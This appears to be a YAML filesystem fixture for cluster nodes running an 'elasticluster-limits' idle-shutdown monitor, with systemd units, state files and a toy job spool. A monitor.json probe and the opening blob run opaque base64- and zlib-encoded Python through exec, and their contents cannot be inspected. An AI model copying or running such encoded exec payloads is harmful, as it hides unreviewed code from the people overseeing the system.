mhLl4v3/soo7DYQKAALSfJog/ZonpJwFC/7x+hR80ffxheODHUVn1WKqeSwCHb/lQ4GImVTCzwVyY79jR8xOWkX+8OR+cFyg1k+APB+dH353sX7xn6j3yz+Fnhfyx530ZvvrLX6Zf/PUvk5dfTl785eVfvvzrdPf1l1++/nL39Wj8xRdOuCqrZPF0JYeFJLTyqSBhIxGBvUg8orO/bzhGCyIVx2ay9bPiu1Yb+TxcQdBiGco5BscdCNNnrx6HdPL5SStp0Pc19tojqjubw5Sk9dXH12mZo2WgdSHfxuKWkhVH434WGEIn7PGejUQACbgxgilsGMVNOpvwqWlMW04FYqQbvfs0VYe2Itp/wNEHTmEgwa6qFuSei09eHq5YtuWQj3CULiVIrEJn48IxOuUDE1XXr5BQaC8qtNGE2zZQL85JV0GwuhlSQxezUqT4Y01PQJHZLIDRzA3ls2tq43mrrltqpJQrUQPWMR8kR6M8/WU2y0EUnNFTX1xcFgnkhM48yx1jFHF2IzD12QyX5j3XVFIu+A63RH988PsdWqDoIwcJqbOe39r+nLO9F9+/eLHbAJNI7PG0MoT61P23IOLVZXligFqdfmiDvWxCRGmvPhhvm/ACOhGOxEf5xiWsbFc74Coxq+EM2+MNfaoOrvKZs8xm825A+vatSmyNtjNxVCnTI117lRED94MAaiAvkER/d1kvxKgrMkUvLqK5msqkYrmWXW7bITO1WRbhtRPL5BhznjziaA5W0td6sPLsjXuw8uT05Jvj04MfqHs/c09AqmlASatEyZPYHy9qlnhzEgJxxLB9BCTUBXWG0uHDXvVSaajqGNh4GKy09/1EFOdbNquWZPRASDKIpBJLRC2wge8+nN0K0UToO45Lw8VX4oxaddzMCU8a/Dbb9LDkuYalGetqXmigaQ2VNOz/Si08ZV+GubQbFzcxFj5eSHRQThu4hwtrNiZUbjUCVhgxICR8uMaPjF7N/pYKu1VawoZdGYdQTm6TmM1TTNNS5VYnglfVtrlql8dadXGY6bd5lHhpLm2HAPtl4CqsXc88dK4qrX4uz9zYa4+4mNrA3RlfXnV6MGwmk8BlVV1LFl2PgtiMCFVEoGKYNrgBRtsEt5XDOp3HqotiQtvuhj2i3EaULOc4nBIF7jBLtijnNZol+qexeOgCAJClEl9RCRTIY+iZA8taXI5yooHjJnq/pHESTP0HxKM97vg2aK1qBkVJfgnqUyujHSBz9fauWryVDNueBK4EegqIkasdwmzvK2VEHedzT0DcoF7curu/CQg0uP+nu5upzJMb2wiQEjCgJlWm7Tj8bGJ1VTmhDY+44DwWCdRkmVgmiyUCwTn6AGFlla1vMJTX2NKw+g63s+jr3ybA9Mgiw711AWS9jDxf2tLAYczvintII0DqLONbHnGh56MUNiQ9L9k0zJKkN43gUtZgHThYbaomGj9zxKFXhLdsfyyyiAO++SwTR8laJyAfKrRpg3LrcDFRI6zohPltNNFw6FAPUXtHxm+WyzlBE86CWBSORe+a4xGcRIv7FtXJ1Q4+K6razMg9WyhIiX+vuox3IJx6bG6AzrreQLyJJTa2skbTuPHOsNbQ98rikqkHDaembgqHrxJJZYS/chwkZX3GkEr9Kv9r/4rBucdN84T1bG7TOb3MF4TUuRt/Xtuv0gEkqJFjsJZYfcFjNV+tPD0yCng8IQUA1IZECLy5W6gIe5DjYIQbaIizyKgbQsdTex4Zgh4cdZLZSQIYpiHHnUqYEe2ASZzAa8KyHaE89TZUTDTx1CQeDIczdD8cVgmCYRcD2frWYWyDigN/x68xcOpA0Jna650Pjs7PDr8LUMoB5UiBIaHnaM94kCtrwmTB9Cz0YZNQUSdeSrsCwWoOd+QEEhvX/1L6ubLeRUa7y/JLZYxXrTyhuhGxEHYjNhfbSv2NBW01HzDZMZLaLJoWXqou3LpxgFqWQ5hzSQkGmstnxVuXUlBXF9IUytzBgtyEG7qiUqm6VrI728QlAWAdrEzA7H5o7Vbkj0a8lPZOfMHS5BYpVBbcaQ8FrTKJQyd64WQiFVuxqDYXRUtNmtMR93ljIItSAmiFooWgHEKCHUvEPfq1SSyVDVOlwTpjwe7WhSinWFvSDftnA16PEXOZfxqrPyOQTjipi81EWUkIoaY5NIGPejp6SjiivuEZ8FvGCQOMs9ehk3c052A0B5iDrQyGC0RPOLgOFZ3hwWJgKjiNT+z7yqZmXJK513dx1BDXNHSmulOE79W88a3Hhp36lwtlXg9bxBgwCIKKrONjxULzcvdLEow5Zq3kS8ghiLP29SCAmpKuxgGWOSRYWdOWsLJtk26YE+XNARthr8pgbWltNp9xxuEunYUFjQSxA+Z3GUpwzs58WDEQ3MMefQTdfXjmRhGEetZCDqiQKpRH/79Sz87Z4f6kf//TKWZNrgFSKZGQIhmb+tOEdRdTTx/HrI2xgDmDt+o3nb1sOVRRD/QwX5QS3688iyGnL96evhcnXeOs9ZyDKiBbvH93fLr/xqkE1xI1tVPpanu0HN9G+AJonY1nJD5xChL2eyOOYf/s4HvnMCnsrGeH7+onTD8k3x6dnV8M3p8fng2O3nBFHDulxx+PDg6pCPUIvtdR8HqXsyW//uKLP7/mbvMVDWXOCf8mK0L9eCwoKvL9MEmhsQ2psZ/PLw7fYnv7OwQejjrYUefSTrqQ52XOYQc71pNmn9TpJL/Ta/t7HsYz+5AjQ4b/yNEoFwSCiLUJUjKmxT0IhA2RgeuX4wKi7A7xdl3WLVEiCiWCXBDFWqRukKvGkQAYJqlrACV/lLM/LM2L51PO/Ul7niDDmr7GzuTjjDEXjvOo/FacgYhU3bbTJfU12lYDNTdMOwHHVSdLcIjBFvu+CEeOD7+9OP3x8Kw2HAl8tS6zrd4insiPPMVfDWOQANnbbPTFeCy/1TG/5XrpbkhizKbIWyV1fomKYrXNP8+K+eJr/k98gPNRON2SnwUpoiARUnERL/THam5/IR/Idjqt9gY3qIw/J94kP+aDPLpmV4gMMpxEWbVokc+3BvnNnB+S8XgmfQwGP7x9NyA5/Ainmg7fDI6Pvhm43Tl8OwtXvhPr748Avfl1hpac4uTjtFZCa0/zHMyj+TxcgKoMpoRwEVbJrbYcf8QIa6UI4ughHtwWO7CYkFa9rVizzVjDs+JiyTjglNql+PprYh0GQQhnf2KFPEuvs3CeizmAz3WZHBxW8IjtgWaEICB2gfDeYL2av+vBMf5aLVxwWlnyqyFH55yfaWCQ9LM/Drbk8663ZRG8Y3M9iWHkR2WTyCDixM5yxhgE4W5mi597mv0oQU5rC5phtxQ3hO+m01LLDMcaDcd/et6pJjtDAAqiQG/F94P+dEHNIXPpTJzFNRphaZXYeBBtn7BRJ5qUoX82Ep+FukmKeML/wUH0Twf9sntCtUkdbXng3KnknjvXis2D5wANK8ezvNKKLW1+wuTVjkACHSeaK3t7ztn7kqk7b5MYTOfNqRkhitvj9mKfRP4KsU8+qa2G0H44lZr1ImuIj7ANSXcqqwnmD6a4KQKgEme873GSjsTJsmlmZwKVSWots6E6Z49JJ7gPV3xkK+aAzDxFaW6ztuOUa+7QHTbH8WGP0JvHybKITPaqDLhURPz10IJqqEkVWHexqeTkpAqSgiArwjXxSciLxEsnHik+JrWSxUTzIN4OBneb/vaZ62s+4hNBzRTS/XoDzzHRwM7I2/Fed72qIPR5WY6cUXrVXhqHlTafp+5sOkPU7GHqy6lSNbbZCU31lOBmSofURfWcRWX7Dmjr4Nug1PCIKhRF570hqz4c4Tt+qRK6jAbYxm59wkzwTDFcN9OxGoUdBFLrqpF787yd6T6dWLIqHDuE5jZeLBgyKrGumWEMRDh34aPZSC+3KgSRSArXZ/LPNK4M0LeUzXXVsUerTIQGJV4ShW41IFcHkFG+9/rizIcS67oudC5dCwomdmi9X+kRJfCj+08kSpjyMjyNdOUBFc60/Ni0YLgBDTzaIl2oTVgHu2etDOWwa9Sac6+W1NqmpnNMEzYdXcmyJXB9SB0ON7iTejhCfqu2BDd7tRuKxAoZNdIp88c6QJO0YPRa63MMGy2AQV8bS2ADgBiLONjDFZa63qUJZMmicLYwnSreqBei6XuQrDfaW3U7PpFqv77vEPbiXUjuEiZZwdSX7Y45PNBAHiFq3ArPIGAm3kN1Pz16uWsjdw8N6eB6i3Th7qYmwTUBITlxGJiCygMuHOsBgtSW2E09hqRociBATzzPZRZP+YUTbmjB8aYYkg2x8iQtvsVrJd70uP/GdK9HUKpdwzBCzDSq7mvbV6DDupRTKK5/kM3E6lxl5Crn2TWzaZg72b9fsKNYPHWGbMEYKEjXEz9vCYS2zd0cdqV14CdBXjaCSYucaz6ZNue3rq3GB5RDbDvKa7vgXdTeh+UVmsFZmoTAshpwqvK+bqG20chmLAdRkp5Gi+yMohU+xEPpurbdOORmYwATe4H62h8fLmqfk3yh2NZAtieTStNkJRlF3zPepWU8gcRTteCIvlFWUOusY9CR9sx1MFo1j/+NzEdyNUdgJ89IpT07YV4VtthiHubjvJIi3+T7C8T4VTl92akc/q2M6wGFmmuwc/niymZIx4mM3Ve70H09jS9kTo8cEWjnsTZKlxkLB96ztsUyaK4ejlB1U/FMvQXprEVuzDqi3Rl2SLwi206nU2GGViuQFQOTuYH+ze3QTh2t+FaaesgWj5d5VTCJYJxq1dLaeF6J8vKhJATi7njUPvtvXGkccOPQMRYCnI9MPJnfFuUifbDl0xksf2IdCRpQpbBuoPSlvdeGzW/V7FY4Ke7P8tHsVvJmcRAp/9LUVgiM7r49fXN43GV8end6dFKeJe9civ1G2zZKpCxV3wtEenamnJtkU449OQgmlz6P3r8SqHXMbSCSwX0mWMc/0ZTKdVX8vRScEQkvv5WwHwxDPl2Kb8xdcXorMZZsSpDkGOCD7HO+qhKwhvhco07uaW41KOuRy62du2mOYNidra2dzzx62SBUlUOYv0iS3shEodTdMJtz7pOuqJpENvrwzCcaXKz8vQ8f8q0p071n3eaB7SfE1DJ3Q5V6ih9mMJiHcTIYwLtiTD/W1/ImKojvSpIWV8kmtRo5dkRL1oM6rKSLgl9ueyNO5ZpnGoFZrOYfIixRb1AzPiZJNKQ58OSkDxLgsFGpsFk3hYKA7EGm4cVhumN7kmQuNioHJrLKqJEema/PYkO3pkZEGoO82hCuteP0V738ZjgkJkbYI5Y0HECK7vhWLj1tx019SIh6XUuyrDO9NFHOQbDb5LOOs/4nPFBt2bTMydIU7pLaoxxEK71TnJvbbcDxV/3Giw2f9C9VsqHalvH06Y9sXg79TNJqdd0kRN0yy8Cn2zP+R9NexdD62xOP/Wo3mV65NzCXSRH8zi/2Lw4/5Q+TaUDxOHt/UlampjZWtFken6peXpOIT96dHh83nWqnZ65T7cUXII449cI3g4Zm90MKQNyd3A4gaK5EAB6d/fNDt5Evd3fbm6ENteIdxxQhiWKNNqgSkEyjs749Ojk6//4Qjj3fZMX1JXEfnzkm/kDwMsSmljKVk6Vy7qp4pvQjZFfmM3MXiCjMMKyVXVX8i5U5mPCeu3AWT5wPjt4cHw6Oj94eYSVevOSPMBQQMbkKwJtHYcLDQAK5gx/evxu8PzlyFo7TzIk7Uv/W/aV8VL6nFEwS0XE7T8JcvuKl44tCYMnlUbH9A/hwTiLIicB3keYkbSVPAZjPI93flO0Ykq3JllZQ45KyXWd0fxZggrOXA4TsKUTq26Pjw/PNoA8tz1LUS6efMOg4C/V2/58Daf/i8J8A+ksB1PgmzAiFEZSQ0EIec9K9Bz+/gciGg9DqtuK//5Y/t/JnLH8K/TslxITz9vDN0cXp2eDN0dnhAf04Eoerv9OrHB1mp68Uxct5pXC8zPI0M0Vwp4taVHqx4d/uIrfy7i6Q4P35z4ODd+/5JhzOowz3ThLxVZP6+pufLw5lt+8OdmXmC2xETqhMYz45IHn0zeDg9O3b/ZM3nPRvzRHqr19525OO/+GZ6xIWRsmX1gjsK+n9cEUmYq/3Dy6OfjwcfHu8/x3nHKjgsmYKZSxjbTuC3Ym9DJzYZ1JNtlYmbCjpza9MbfdOUs62XCxrT0vKo0QVOffbLnGdq30yCTjMTa0oc+8g1JLFcqDpqtX8Z3RuG0isbVYSmHBypo3Bh1WFXSXEUrzkj+tXYFb19Y2nfVzLJkv0mqE3UsGclTi+ok/haNQ2W6+WM6VioXViRUgT+c2JU7reEc7lNeV3uQCzKlWL52rAqUYKk8aHQVQ5twZLh88xoyY8NvA7ly+vKhGzHb9mAZKM99xqXhgVv1rFAgZgc85GsC0LgWIGIZvKACfM4vG32KgYO/toUwZx+eKq01KPkLa0kjvJYqi8pbZB6r62+eqK79vY9VvqKrL3NwDUXrnQ9mm5K/r5cs7ec0YqM5UXey++uOp0qB1YTlc53KqBf34wODj+YXBx8ENrq86eqra6YYRx6ndKs8zeq72X1GWt3aombNey3CSkCsqtXfpuz6xnt6y917JtWq6ca0Zd6n3M9076whELLtE8LSKlvCyVDiVvvb2/rBR9SrO/yD51Gq9GNZOJ25CwamykvqzGE5fza3V41dIGmsn0nR1Rbbd6a6zLNtrHWFkEiCADTlXQWIlfA+rY5jIVhgPQyxVZSWpyr8HcZG51TVVlRU59veqEv3agzqn6+vXBWyMgXz4iFkAHGa/a8K5njO0qofApF5owurjc5ZSC/raP8TGhRXGn/o3JHqg2+4lrCiUwRhNYEz4JQieSt0Lga5NscoCmVFTt/z6MkQTnP7mbxHgQxoW56Dxn26bkJ1FZVrPZIimdCXpgwHB+WRbI5MZ316VWWSQsBd8N55fXMur7UnCA0FNpGXucZHTFM/6eszziKjfjjKuBv1wzxj6x55k7d0qg9e7guNejz/y6V4bnV7dhleS1bq2O2tKr2MKlLhQUn/094qSKnoCoX1lxoWVGSQ4WKmR19WBw22p3JY/Mb0WEMnFxNHHxQjMU26vkQydlYZpJGkNntWwGNudCHEPieHyXNJcrix5N5NZpdJ70lQjR1kMWcJHzN2zfLjuxZ0A3XG4bV/a21G0n2nUkrbIBOXAqS+sYdTnP8KYGYyY1esrb7AVn6M2e8IkLQp1dmz3U4BEfv0A8jpFXVZr6TTjU9aoSO98FNHDoT0vW5Y5eIrspuQgTBTkdpEgizvsbCbTS6+RM5FTMgYtPxlv9g2+fUUHA3NbYrSbdFruqqFiC9aWUjiR6rE2B7CFK0gm4ww82u8eTbskZE0U9zaHgLHcUZrM4wj1kAm85b+N8LCHW5qpO5/w60/c5NuYy18AwWy2v3FPVKo98HiZyUFofGT1w/D+cbefTYuG3ChR2RoRdtVYQJNZvcOIKZrj0z7B5Z3SVuo1TPbyQ/XaK2LXJNYVi1CIMCJASldGiQ9jxlCK3t21WrFL6lWctCFvlFUv19pwpuodhyybdUm1SrA4bGq1NhtGUZmI6WQr9sLYPt3+lHHq/sbsyUFrUhua3IgNWk6/kYbDjLJeBItrCIKpnwPgztxsj4RiKVtcDWoi7rHNDoKvQNaN/axr+cE6UxqEo4txxXC64Ot64cdyLQjiXrMnhJGaVtkyx7Cr5zHz1nhj398TBXPXmXjVopPVCd50k4I5Fv3o9t3T1ROZ5BoSNqeSR2LA/Tkfd6Xq7vd36d+qP6HuX7IsIJDy3W2/Vms9FfJJaSiDo+0YAb2WuzqCsBYQ5RG3DdxsGlcYsrbdDnu0VMByl2fCEBJUDb21XWdUDhX/bhVaVxMJP3WTlxgJftNx8BwN79HERJTkxJL7xdMV+kt8UxvvJNMQ8/n59cWpr34IwrfVgX6ytXtfFPrcdIadIHf8xqDaybe6pcp0vbtZ0ZBzSOwv6NaRwRTvnVKm9UMi9I6HWpGRy7texqlcmqa4lqwcJ3eu3SFXVHM8VYPGsu20bZAMNnPpGtJDrZKrx1eW45WZvM9ENwbVOamb6xq+2IEmonPsIql2Fo7y5Tg6dwc3rLZHXr3c/42h7jV5twL0/eGdLlhPnntlipPKFEhtvXBnq7bAJBOYpJ8XhC6s9I0AiEZxQdTc+RsKwL3kYvSahsCPSC8lQrYx5btBAN/GW5tcHUnalI4nAdbLeh1lO6mOUxeEssI76MishSWWtErN84SXL+Qg5Ecq007i3ncOkkPzANmhvPOR7sTTIYDjUVk7c9Ag2XKwox+OEZ7GKXIYmMPLsulz5rYRcOEd2snB8WznSAP1QDAl8Ro8Fh5YAi1RSZLHz2l5BaW4pc81qrILrTeJ8Mc2wdnXScGjyB8vC6W6k1cTSOMjgsASBslAre/dbM16kvIU6Y+XEoI7TKGnOkAf2nKgTx4U7iQhuEAcrzU/02LIzvv/5tZMM7vLOHHjb+c4OW3T2/mSjlOECmdsrZRRzrAdVGud56lzW7POyPcyzLptYmNW6KsWhkn7UxJaCz5iZdE6JHZ/OX29Iqzbh3Mvn9avXIGpDTF6cCzSJfOqlwHp0pWbQNddojG+jyWC5GLC823WKqcw5vEDSWauIpkePnIcB+2oHjJKW1RiHtBTriDa1aeYi7XHlenBilChahZNJxpZGQimuKUKSE1XTuzh4d86/qnLTOd94XSYW4guHMrmOKkTsSL7gvaVhUQpMkocWKdJ4s10PcLrOmEBLzE49YwK3YTmHPruCltCk72kYM9x67477vKAW52eIEM0LrdE4ISTx8dTDF26rBlQ3/NXGxHvmv0977NyLGH+IVs0rGJuN2vW85ww4HO8VKAQC9x5R1MlsBkTgW/Bq96+vzYHLKqRkJauAujDhUnal6+MJOQQ6i0B0FWMIZJOQ9MdkICuHguqdS7KCDP0BX/Eroclwv7989aGyRRlt+mZwgXbRrez/Sx9Y7V8hgb0upkPXzRR0MgEh53VU9HWG/GcA4e0Om1QGzrerdsRE0XpkSmLKHIpsoK85RWRuraG9HONYNUFq9UtfeYB/Vd7lYWZoX7WLVqOmbPU03bJ92htFORC2/ml13TYQEW1LYou5UGKR26o7jbEEgGASZh57dd6A0BHDQMxbW9Dlix0AXvNKHx8bq+Xcw/7gWxGDc4Mb76fDPuD/LCvh6t4tLn9072AqF17T8ynFVFDqiSeX//Lca6S0eXXXO+uJiRx9k0VQ0f6ku/JaSyelWiVoVeKXrGDF+ljlQGp2XXdO6gjNidq8fpdJW/hQzciiF30zY19JAIDmuN+kk4b34W1kORfDKti4LFx5mysLfu1WtbPahikFLUJtGmQLhdaELjAq8kwD5bm0cvVrlOWsXjSOCQPKW8yd8bd9NYtCiPjMDmuyRYshtbpdYOm3xqz6XoJmdIt4FUc8dQTLGz4fXG1dFT97BfSetQCkep+cu+8ZEJtzTTmDbLnZudKPe2G8Oda6sd0nhLEmPBufNLFBiUJpFjAFf+9XcK/tvZkpYaPaNAdi0mhbNvOdiKkcYyahlKKsGqPoOEzGOA8PV/qymKT3zp6cLK1VxrSGcy/OlJ97lRBSl9I5t5OV4i9COUBaaTn9B2p+r7c7ffT0QlnfAskRx92c8jwm4W11EFiph3ds00335M6t38Vevd8QpokBEsgMrjNEAQhlrV09X0vMhepyDHaG2Mt+g7IrMKQeiPoTpB9NlBEHjamh60AaKg85VLsZLzO45agRe+GcuZj+76xcm8+fq6qNLqFfVyChtKaVszioazlMDUQ1aleSrF9BZbpe7Wy/HUYb4frE3t2Mo86d5oSnzKvGjGYgqI973oOp8PvwsXYto3v5aFWrdHf3Vwx7O70GjqGftimVdq1PKa4lgjytXpaWT6e8sp6dOkFo/QT3DgriIk+DqmwV2Qlz2qAj1s3r7jTR53Z18TTQwcCgrE00MtiuhcZbNuxKm2IpamHWDp1TVxH3ZFcq5GgU1ZnblqkOc9t9G5vZpDADOZ579XDsz8ReGx2+CXmd8TTxd5MUULITXgqHLDjCipCGUrL8FA0gyesHvYeI2VJeNALF2ZoIb4cc8vnGZC3JkX2mTFticgnNq0p5xWLR0BI0s067WtAgNZsX8Gm7iOmoq8taiZl3AV9FFUuhv3I23EajS3UnVrpoT1zpmlucSZYXJ7dNtx3POr1lguPGAVIa4HxgeivqagVNqjvnc5iotdtAftEzEQu1R+JHnE7cZNGVXNGiGRAtgmqAnjWArJ4ER1pVf03JktiqPwljvqXYaBh8Ei+0ZlHNpImDDmZQSohx0p+19yeS0qA/50yJZcyfFaBpMaVm0iuVdAcfWpf/s22BLbxB0Lh6kKU26vIoVaDO/XHBWfNYbJSztUm6PdKkcS4gONi6FQhVzR/RF8skkWiKzR3GuTm40NKNvQxaDtpy2JveSSa3KdZG4PRZyk+tkKsmrnFYYtdr2K4b+6Auw376dtKGwoOhbVf3qzn41BB3aQ71U1Sbj7vCu+Zy9ZbjVE0RtfygAher5zXEyZKFtBEGte6YQ9zGkmIMUnubDFVdR7Lbc3a7Woj2pNvHT+cIEYtkb0xCO0f/JIkkFQ2CJzT+jRbCLzi9yCKK2tIzobiH4zmIHiZ+rnNntt12o3ZlnPzxnCQ5cwQaMVswNG8w4YrNMI+qx+PlE7myRoy1LRTFxYmawGBaNT6ZrlNiTGZXLU26UqD5Qix6pRWuW6vK4WucEdE1PxCTB2FuMUBUXJ7lsEp72xXS1tRqfdpI135evCGwtXzqAscdhSMo/IZEX0j6eB9moFyBf8DnnD2CZO1oN8ta/0X77r9yv46tNVTmTtrJdI1XVYi38TTjUHxQlwg1lqeamsECW87jEqzcDIq+wcWz9ye9+S1SxzAjdUQQvNVPqGl1CNvoIicuROvaII6+GwMV4Hwvzh7lN9smMoEvhLnJxn05BW2+l0AwfC6/Arvh2TvvZiqsxF74TvyVtmWPR/erJ6Ntk6aCL65wKZY9Yl/pzV6ls9JW/LRJ0sBa3XCVnE+Ab4s+D5lBJl4LXzBtOXuV805IadPkU5PiqV2brdomWWy0aZMr9tksYjrvcF8WnI0e9N4FpesEvxvSyfg+oE5zGKV4TvSY42G8B+Ec/uVe9dTqVROUap+34NJ2zPMjxEeNsulWg+bEAuowJ7zkkwdBLUiJsxfAKy+HKlmuMZkofF0z2YLIU3G19ztG3FXeC7PrO47/5zOKvxNyE40Dk0Q1T5cZgqIkAb+PdzBe3YVIXk/f68XM7kVOcqivWC0i1OjoBUudzu/+L9ypEzI=')), {})
    /var/lib/elasticluster-limits/stop-first: &id015
      mode: '644'
      text: |
        slurmctld.service
        gridengine-master.service
        condor.service
    /var/spool:
      mode: '755'
    /var/spool/toy:
      mode: '755'
    /var/spool/toy/job.json:
      mode: '644'
      text: '{"script": "/home/admin/elasticluster-runs/a-run-83afc2/wrapper/job.sh",
        "directory": "/home/admin/elasticluster-runs/a-run-83afc2/work", "queried":
        false}'
    /var/units:
      mode: '755'
    /var/units/active:
      mode: '755'
    /var/units/active/elasticluster-limits-monitor.service: &id016
      mode: '644'
      text: ''
    /var/units/active/elasticluster-limits.timer: &id017
      mode: '644'
      text: ''
    /var/units/enabled:
      mode: '755'
    /var/units/enabled/elasticluster-limits-monitor.service: &id018
      mode: '644'
      text: ''
    /var/units/enabled/elasticluster-limits.timer: &id019
      mode: '644'
      text: ''
  compute001:
    /etc/group: *id001
    /etc/hostname:
      mode: '644'
      text: |
        compute001
    /etc/os-release: *id002
    /etc/passwd: *id003
    /etc/systemd:
      mode: '755'
    /etc/systemd/system:
      mode: '755'
    /etc/systemd/system/elasticluster-limits-monitor.service: *id004
    /etc/systemd/system/elasticluster-limits.service: *id005
    /etc/systemd/system/elasticluster-limits.timer: *id006
    /home/admin:
      mode: '755'
    /lib/systemd/system-shutdown:
      mode: '755'
    /lib/systemd/system-shutdown/elasticluster-limits: *id007
    /run/elasticluster-limits:
      mode: '755'
    /run/elasticluster-limits/current: *id008
    /run/elasticluster-limits/lock: *id009
    /run/systemd:
      mode: '755'
    /run/systemd/system:
      mode: '755'
    /var/lib:
      mode: '755'
    /var/lib/elasticluster-limits:
      mode: '755'
    /var/lib/elasticluster-limits/awake-until:
      mode: '644'
      text: |
        1767227400
    /var/lib/elasticluster-limits/check.sh: *id010
    /var/lib/elasticluster-limits/cluster: *id011
    /var/lib/elasticluster-limits/deadlines: *id012
    /var/lib/elasticluster-limits/delays:
      mode: '644'
      text: |
        15 900
    /var/lib/elasticluster-limits/kill-jobs: *id013
    /var/lib/elasticluster-limits/monitor.json:
      mode: '644'
      text: |
        {"cluster": "535867b8-8b43-4ab0-9683-5bfcc57dd074", "coordinator": "127.10.0.1", "port": 288, "idle": 1800, "job_processes": ["slurmstepd: [", "sge_shepherd", "condor_starter"], "volatile": {"directories": ["/tmp", "/dev/shm", "/run"], "scratch": [], "disk_models": []}, "probes": [{"argv": ["runuser", "-u", "admin", "--", "/usr/bin/env", "-i", "PATH=/usr/local/sbin:/usr/local/bin:/usr/sbin:/usr/bin:/sbin:/bin", "/bin/sh", "-c", "\n[ ! -r /etc/environment ] || while read -r line; do\n  name=${line%%=*} value=${line#*=}; value=${value#[\"'\"\\\"]}; value=${value%[\"'\"\\\"]}\n  case $name in '' | [0-9]* | *[!A-Za-z0-9_]*) ;; PATH) PATH=$PATH:$value ;; *) export \"$name=$value\" ;; esac\ndone </etc/environment\ncd /; umask 022; user=$(id -un)\nexport LC_ALL=C.UTF-8 USER=\"$user\" LOGNAME=\"$user\" HOME=\"$(getent passwd \"$user\" | cut -d: -f6)\"\nexec \"$@\"\n", "sh", "python3", "-I", "-c", "import base64, sys, zlib; exec(zlib.decompress(base64.b64decode(sys.argv.pop(1))), {})", "eJzFfXt340Zy7//7KbBMzjUoUxjNeNdJtOYm4xnZ1s5YmiPJ6ySSDgGRTRErEGAAUDIjK5899auqRjceGo+dm3t1dk0Sj+7qer+6J11virIOql31u2VRBnmyNpNgk9SrSVAV23JugjQPLsPPTJZUdTrPtlVtymiTJbuborirorxYmCy9+WwSfKZfo80Ov/4uKLfL5WGQF/+RHAbHJx8ODl5OgotXBy+DfbqVV0GRB3iluspHo9F3JtuYsgoYCLq6X6ULE1TzMt3UFcFi8jpIsiK/DR7SehWYZL7Su1HwYVevaLAvon+kB+skXyTlIiBIyqTc0SzZLqIJrvKrfFkW62A2W27rbWlmsyCVxSd5XtRJnRZ5haf06rzIa/NTTeM0l/5WFe5+UTVfq+3NpizmpvIu7dz32qw3yzQz7kK6NgrNvMgyM+e5o+RmbkF6k2RZcpMRLY4J3963uij1TRCJgLNvfKCfeqfebVJClN54ne8mwQnRdXGx3WCci93G/DUpsdSLYGp/hqOL0RjX3p+eX8y+PXv95ohuvjwIgr8j7BMyFlVwY+oHY/KgXpmgfiiC4qYy5b1gLiiWQRJkRUVoKm4w0FU+J6apgjNTbbM6dCCMD6/ygP6IKhc0UrGt58XayAD0bU0UjII4NmVZlHEcpBVdL3Kzn6W5CdaE5eSWlkFIrUFewv4cqLdExsilIQrnc+KjQ+LfWi5W9YKmOqTPsrlAc3gXeEbvN+i0mPFLxO2Zv6j3tNC/FDfDq3oNFBCWkppRBU4qQeeSuLKqaTkVJCAnIk2Cm20tT6Z046Eo7+ipRWEqkoI6uMuLh8guKl6kFRF9vooD+lbT29u0WtGTmAM4/4yHJWmh8TEayYIyG48YNfDZEdOFt9icsdX8tJN5l0rzH1uzNeBGhxB+1ixJrOi52SysTLYcB/t/xmuKEUeRYDkCZh7xUJQunkBboMQsejiRZwDUU7BKgI5AZYx1RFqPhByYm14MZao95R+GesJrZ/Its4JQDH6GilikOT9AF0YjupDe5knWXLk4Ovuert6WxXYj64SUlFsSWV6Y8LOj9tk2d4wb4P+6WNCg5IcnrLUIkqBM0grCmeSB+WluNpCdIF3Ss8EySbOqofbxUnlHhk1BzjTLLJKCZEnqIIh1hbGV0QlGwsNQmLGsLGaOSErDEM1XabYoDWZVvuKVxvIWqdMz0vE0b2m2NGEV3GHWRNAREBKLnI0CES1ZQGYzU9esbmqiU77ITHB+/O3xyYXPbvhSbERPTIPL5Wh/X0CbPsrnEyGcLmKufV7Z9I90ZS+8vAZyZG6TVSa4pKeI/gaX8sXoenwtoyfl7T2GHilC8LbOCIqX4Tr5KdR7k+AgejkeTxpuubZsnCxYx0yZcaJ1QTJY5Ok8HAefW17SRwt+zCn+CDwIIIgA+WZbT5nLJsE82bCxoTdxFWw0ET1TTUelIUM6NwTrfGXmd9NvElri2CqnpN4CW5gqcgqto5kAhD5J3P3qDwHJRqhXfj8NDpgfe6v5c7PWMfS72OgP789eHRz8gcyzLjV8qbCozrXAiN6kDzK/NFhRNpfpJf/ycvSoGL48uH4ihk8h6WzAFcRH+XwaeQqYpum8yKuFnVCuf7RyHR0snyznj8ApDi/MLQp4VG2ytMZyq3B8uf/y2rcS1j4JJBN/LRN/vUq2Zn00my6Cp4IiaWYfO90khA9/g2LqaFFoGgG4UTbQ+I3DIxNNgHcgWtAMgRewGzkUjUQzgGMtWA1E00ZGGBphY2UDWrG8HImhdNqdvJ0Ik4b+fe/5Dln0ap+P/NfHLSK5V1gGG80vEjSDe6UmAH7RIbtDE7nAjlwuhj/4ObjZ1abSW2vrIdD1ExFpfOjdPf0sHnJDbkENK39JD0PE6+vBV+6M2cyw2sZwsExP1HTgSZ+cDDzRE+CTbi3W6Zwcvx0L7WILv28XBa8JveubIkvnZCvzO+hpXTaRDV7CknyL4sEsGtvxoxqbGOsj7Q9Dsl0n1V2QbEgSyBUI4gbSmIEWL6LIFgwLGIveTZcED1so1iAdhZ6bB1of0B2B12aIHcLlKHrkS/j1FD0WVXRr6k26CMdPEb0xGjcvR9sc6wnXaQWTOCvuWD2OrTIW9571AY1SbEwe0lsT/Did/Xh2evL+34gG/OvN2dHrC/vj6F/fvCcVX3z55ZdgQeAAOGNiiVagKzpLXe48NmaRoTGWC57NgUDG6eGGBJLMKNDjvaJyISzSvsysQ4PNV3S3NdgePz7ujWJBBVE9VukPSA+2BvRWZP8AZ/RQksYNVQAiwwZEVBe8EKiOeXObzeRYMKSXhoZcUgi4CvuwN/zEzMssQBqBvN1wPLyMLR5urSKvpiG/CL0ajuljluChGWx458Zab4w7kAA/1S6fewN7T4DrVHZ4Jr21THOI3WH7wWfZ0yqf7WaR1M/pnmG186zGIWXznPJQ3YFLTne8T+9McLjc5vPD2FeCsXjPiHrZHq4aYpJHv1xSiE0OnqjUh5Wh23Cl6dbCGQhaVEJz/2auaYwFkyytBEFj5gtwtr1MWo0RPHYcU5JXMmNM0VVyaABKP4hQrMgVT/9L2gLvCJ49jE6bb22zIm69JeiGFGlIMQ4phSYCv7y8ppD5umuyJ8E2J/fYfw4PUbB9TbgDrQgSkyU7Z+IPoi+YkBctC2DoXsxzxjKkFzYEFfF/tSSFHcR8L4aR5OhbgCFLv0np2T/Z9eAeMjXWXjqifrpv+7CCNQKleE616cHhNGAww/F42Kn8qpnEIxk/VWWE/ZDRMWTVHQGIg5ZpuZ4